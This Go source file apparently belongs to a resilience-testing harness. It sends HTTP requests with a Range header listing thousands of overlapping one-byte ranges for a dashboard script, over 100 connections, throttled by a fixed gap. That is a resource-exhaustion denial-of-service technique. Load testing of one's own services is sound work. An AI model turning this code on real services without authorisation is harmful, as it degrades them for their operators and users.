package strangers

import (
	"bufio"
	"context"
	"io"
	"net"
	"net/http"
	"strings"
	"time"
)

const (
	byteRangesConnections = 100
	// callGap keeps a stranger to a few thousand calls a second. Simply filling the machine proves nothing.
	callGap = 50 * time.Millisecond
)

// byteRanges asks for one of the page's files in thousands of one-byte parts. Static files are easy to
// leave unmetered, and each part costs far more to make than to ask for.
func byteRanges(ctx context.Context, s *stranger) {
	ranges := "Range: bytes=" + strings.Repeat("0-0,", 2900) + "0-0\r\n"
	s.besiege(ctx, byteRangesConnections, func(conn net.Conn) bool {
		return keepAsking(ctx, conn, func() bool { return get(conn, "/dashboard/main.js", ranges) })
	})
}

// keepAsking reads the answer to each question, and reports whether there was any.
func keepAsking(ctx context.Context, conn net.Conn, ask func() bool) (read bool) {
	for answers := bufio.NewReader(conn); ask(); sleep(ctx, callGap) {
		answer, err := http.ReadResponse(answers, nil)
		if err != nil {
			break
		}
		_, _ = io.Copy(io.Discard, answer.Body)
		_, read = answer.Body.Close(), true
	}
	return read
}
